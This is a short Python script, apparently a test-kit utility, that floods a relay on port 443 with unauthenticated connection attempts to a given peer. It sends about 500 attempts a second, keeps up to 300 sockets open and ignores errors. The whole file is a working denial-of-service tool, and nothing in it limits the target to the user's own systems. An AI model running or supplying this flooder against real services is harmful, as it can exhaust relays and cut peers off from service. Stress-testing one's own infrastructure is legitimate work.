"""Calls a peer through the relay on port 443, without an account, up to 500 times a second.

python -m testkit.network.ticket_flood TRACKER_HOST PEER_ID
"""

from __future__ import annotations

import itertools
import socket
import sys
import time
from collections import deque
from contextlib import suppress

from trimaran.network.dialing import client_hello


def flood(host: str, peer_id: str) -> None:
    hello = client_hello(peer_id)
    connections: deque[socket.socket] = deque()
    for count in itertools.count():
        with suppress(OSError):
            connections.append(socket.create_connection((host, 443)))
            connections[-1].sendall(hello)
        if len(connections) > 300:
            connections.popleft().close()
        if count == 500:
            print("flooding", flush=True)
        time.sleep(0.002)


if __name__ == "__main__":
    flood(*sys.argv[1:])
